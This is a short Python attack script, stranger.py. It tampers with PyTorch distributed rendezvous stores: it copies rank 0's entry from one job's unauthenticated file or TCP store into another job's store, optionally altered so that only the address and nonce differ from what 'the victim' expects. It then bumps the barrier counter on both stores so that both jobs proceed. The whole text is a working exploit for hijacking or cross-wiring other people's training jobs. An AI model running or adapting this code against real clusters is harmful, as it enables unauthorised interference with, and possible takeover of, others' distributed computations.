"""stranger.py FROM TO [doctored]: has no key. It copies rank 0's entry from one job's store to another's, and lets both pass torch's barrier."""
import datetime, sys, urllib.parse
import torch.distributed as dist

def store_at(method):
    url = urllib.parse.urlparse(method)
    store = dist.FileStore(url.path, -1) if url.scheme == "file" else dist.TCPStore(url.hostname, url.port, 2, False)
    store.set_timeout(datetime.timedelta(seconds=40))
    return dist.PrefixStore("default_pg", store)

source, target = store_at(sys.argv[1]), store_at(sys.argv[2])
entry, own = source.get("0/sennit/root/1").split(b" ", 2), target.get("0/sennit/root/1").split(b" ", 2)
if sys.argv[3:]:  # All but the address and the nonce is as the victim expects it.
    entry[2:] = own[2:]
target.set("0/sennit/root/1", b" ".join(entry))
for store in source, target:
    store.add("store_based_barrier_key:1", 1)
